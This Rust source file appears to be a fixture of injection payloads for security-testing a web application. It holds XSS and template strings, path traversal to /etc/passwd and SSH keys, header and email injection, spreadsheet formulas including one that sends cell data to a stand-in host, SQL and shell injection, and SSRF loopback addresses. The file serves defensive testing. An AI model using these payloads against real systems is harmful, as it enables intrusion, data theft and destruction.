//! Injection payloads, grouped by the kind of attack.
//! Invariant: each text is valid in JSON, and none matches an existing name or ID.

/// Cross-site scripting and template injection payloads.
const PAGES: [&str; 22] = [
    "<script>alert(1)</script>",
    "<img src=x onerror=alert(1)>",
    "</p></li></ol><svg/onload=alert(1)>",
    "\"><iframe src=javascript:alert(1)>",
    "\" autofocus onfocus=alert(1) x=\"",
    "' onmouseover='alert(1)",
    "'-alert(1)-'",
    "`${alert(1)}`",
    "<!--<img src=\"--><img src=x onerror=alert(1)//\">",
    "<!-- a comment that nothing ends",
    "]]><script>alert(1)</script>",
    "</title></style></textarea><script>alert(1)</script>",
    "<style>@import 'http://x.example/'</style>",
    "<math><mtext></p><mglyph><style><!--</style><img title=\"--&gt;&lt;img src=1 onerror=alert(1)&gt;\">",
    "&lt;script&gt;alert(1)&lt;/script&gt;",
    "&#60;script&#62;alert(1)&#x3c;/script&#x3e;&#0000060",
    "javascript:alert(document.domain)",
    "data:text/html;base64,PHNjcmlwdD5hbGVydCgxKTwvc2NyaXB0Pg==",
    "{{constructor.constructor('alert(1)')()}}",
    "${7*7}#{7*7}<%= 7*7 %>{{7*7}}{%raw%}",
    "＜script＞alert(1)＜/script＞",
    "\u{0}<\u{0}script>alert(1)",
];

/// Path traversal payloads.
const PATHS: [&str; 17] = [
    "..",
    "../",
    "../../../../../../etc/passwd",
    "..\\..\\..\\windows\\win.ini",
    "..%2f..%2f..%2fetc%2fpasswd",
    "%2e%2e%2f%2e%2e%2fetc%2fpasswd",
    "..%252f..%252fetc%252fpasswd",
    "..%c0%af..%c0%afetc/passwd",
    "....//....//etc/passwd",
    "/etc/passwd",
    "//host/share/file",
    "\\\\host\\share\\file",
    "C:\\boot.ini",
    "CON.txt:stream",
    "file.txt\u{0}.png",
    "~/.ssh/id_ed25519",
    "./.././db/CURRENT",
];

/// Texts that try to inject a header into a response or an email.
const HEADERS: [&str; 15] = [
    "x\r\nSet-Cookie: everdesk=1",
    "x\r\n\r\n<script>alert(1)</script>",
    "x\nBcc: victim@example.com",
    "x\rBcc: victim@example.com",
    "x\r\n Folded: victim@example.com",
    "x\r\n\tFolded: victim@example.com",
    "x%0d%0aSet-Cookie:%20everdesk=1",
    "x\u{85}Bcc: victim@example.com",
    "x\u{2028}Bcc: victim@example.com\u{2029}",
    "x\u{b}\u{c}Bcc: victim@example.com",
    "=?utf-8?q?x=0D=0ABcc:_victim@example.com?=",
    "=?utf-8?b?eA0KQmNjOiB2aWN0aW1AZXhhbXBsZS5jb20=?=",
    "x\" <victim@example.com>, \"y",
    "x\r\n.\r\nQUIT\r\n",
    "x嘊嘍Set-Cookie: everdesk=1",
];

/// Texts that try to run a formula in a spreadsheet.
const FORMULAS: [&str; 10] = [
    "=cmd|'/c calc'!A1",
    "=HYPERLINK(\"http://x.example/?\"&A1)",
    "+1+cmd|'/c calc'!A1",
    "-1+1",
    "@SUM(1+1)*cmd|'/c calc'!A1",
    "\t=1+1",
    "\r=1+1",
    " =1+1",
    "\",=1+1,\"",
    "＝1+1",
];

/// Texts that try to deceive a reader or to break a parser.
const DECEPTIVE_TEXTS: [&str; 16] = [
    "\",\"role\":\"owner\",\"x\":\"",
    "\\\",\\u0022role\\u0022:1}",
    "{\"$ne\":null}",
    "[]",
    "null",
    "__proto__",
    "constructor.prototype",
    "\u{202e}gpj.exe\u{202c}",
    "\u{2066}\u{2067}isolated\u{2069}",
    "zero\u{200b}width\u{200d}\u{feff}",
    "\u{1}\u{8}\u{1b}[31mred\u{7f}",
    "\u{fffe}\u{ffff}\u{10ffff}",
    "e\u{301}\u{301}\u{301}\u{301}\u{301}\u{301}\u{301}\u{301}",
    "' OR '1'='1'; DROP TABLE sites; --",
    "$(touch /tmp/everdesk)`touch /tmp/everdesk`|touch /tmp/everdesk",
    "%n%n%s%x",
];

/// Obfuscated internal addresses, as used in server-side request forgery.
/// `PORT` is replaced by the port of a local listener.
const ADDRESSES: [&str; 22] = [
    "http://127.0.0.1:PORT/hook",
    "http://127.1:PORT/hook",
    "http://0:PORT/hook",
    "http://2130706433:PORT/hook",
    "http://0x7f000001:PORT/hook",
    "http://0x7f.0.0.1:PORT/hook",
    "http://0177.0.0.01:PORT/hook",
    "http://①②⑦.⓪.⓪.①:PORT/hook",
    "http://127。0。0。1:PORT/hook",
    "http://%31%32%37.0.0.1:PORT/hook",
    "http://[::1]:PORT/hook",
    "http://[::]:PORT/hook",
    "http://[::ffff:127.0.0.1]:PORT/hook",
    "http://[::ffff:7f00:1]:PORT/hook",
    "http://localhost:PORT/hook",
    "http://LOCALHOST.:PORT/hook",
    "http://example.com@127.0.0.1:PORT/hook",
    "http://127.0.0.1:PORT\\@example.com/hook",
    "http:\\\\127.0.0.1:PORT\\hook",
    "ht\ntp://127.0.0.1:PORT/hook",
    "gopher://127.0.0.1:PORT/_QUIT",
    "file:///etc/passwd",
];

const KINDS: [&[&str]; 5] = [&PAGES, &PATHS, &HEADERS, &FORMULAS, &DECEPTIVE_TEXTS];

/// A sample has one of this many texts of each kind.
const STRIDE: usize = 5;

/// Returns all texts.
pub fn texts() -> Vec<String> {
    KINDS.into_iter().flatten().map(|&text| text.to_owned()).chain(long_texts()).collect()
}

/// The first text exceeds the path limit and most field limits. The second exceeds every limit except the body size.
fn long_texts() -> [String; 2] {
    ["../".repeat(1_500), "<b>".repeat(8_000)]
}

/// Returns a sample with the long texts and at least two texts of each kind, and then the remaining texts. `seed`
/// selects the sample.
pub fn sample(seed: &str) -> (Vec<String>, Vec<String>) {
    let first = seed.bytes().map(usize::from).sum::<usize>() % STRIDE;
    let mut sampled = Vec::new();
    let mut remaining = Vec::new();
    for (index, &text) in KINDS.into_iter().flatten().enumerate() {
        let list = if index % STRIDE == first { &mut sampled } else { &mut remaining };
        list.push(text.to_owned());
    }
    sampled.extend(long_texts());
    (sampled, remaining)
}

/// Returns the additional texts for fields that hold an address.
pub fn addresses(port: u16) -> Vec<String> {
    ADDRESSES.iter().map(|address| address.replace("PORT", &port.to_string())).collect()
}

#[test]
fn every_sample_has_every_kind_and_together_they_have_every_text() {
    let samples: [_; STRIDE] = ["a", "b", "c", "d", "e"].map(|seed| sample(seed).0);
    for sampled in &samples {
        for kind in KINDS {
            assert!(sampled.iter().filter(|text| kind.contains(&text.as_str())).count() >= 2, "{kind:?}");
        }
    }
    assert!(texts().iter().all(|text| samples.iter().any(|sampled| sampled.contains(text))));
}
